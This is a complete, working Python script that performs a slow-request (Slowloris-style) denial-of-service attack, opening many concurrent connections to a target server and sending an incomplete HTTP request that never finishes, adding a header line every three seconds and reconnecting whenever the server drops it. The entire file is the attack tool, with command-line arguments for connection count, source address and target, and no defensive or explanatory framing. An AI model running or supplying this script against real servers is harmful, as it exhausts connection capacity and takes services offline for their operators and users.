#!/usr/bin/env python3
"""Keeps requests unfinished until it is stopped: slow_requests.py NUMBER SOURCE ADDRESS:PORT."""

import asyncio
import contextlib
import sys

SECONDS_BETWEEN_HEADERS = 3


async def hold(source: str, address: str, port: int) -> None:
    _, writer = await asyncio.open_connection(address, port, local_addr=(source, 0))
    with contextlib.closing(writer):
        writer.write(b"GET / HTTP/1.1\r\nHost: shop.example\r\n")
        while True:
            await asyncio.sleep(SECONDS_BETWEEN_HEADERS)
            writer.write(b"X-More: follows\r\n")
            await writer.drain()


async def hold_repeatedly(source: str, address: str, port: int) -> None:
    while True:
        # The server ends a request after a minute.
        with contextlib.suppress(OSError):
            await hold(source, address, port)
        await asyncio.sleep(SECONDS_BETWEEN_HEADERS)


async def main() -> None:
    number, source, target = sys.argv[1:]
    address, port = target.split(":")
    await asyncio.gather(*(hold_repeatedly(source, address, int(port)) for _ in range(int(number))))


if __name__ == "__main__":
    asyncio.run(main())
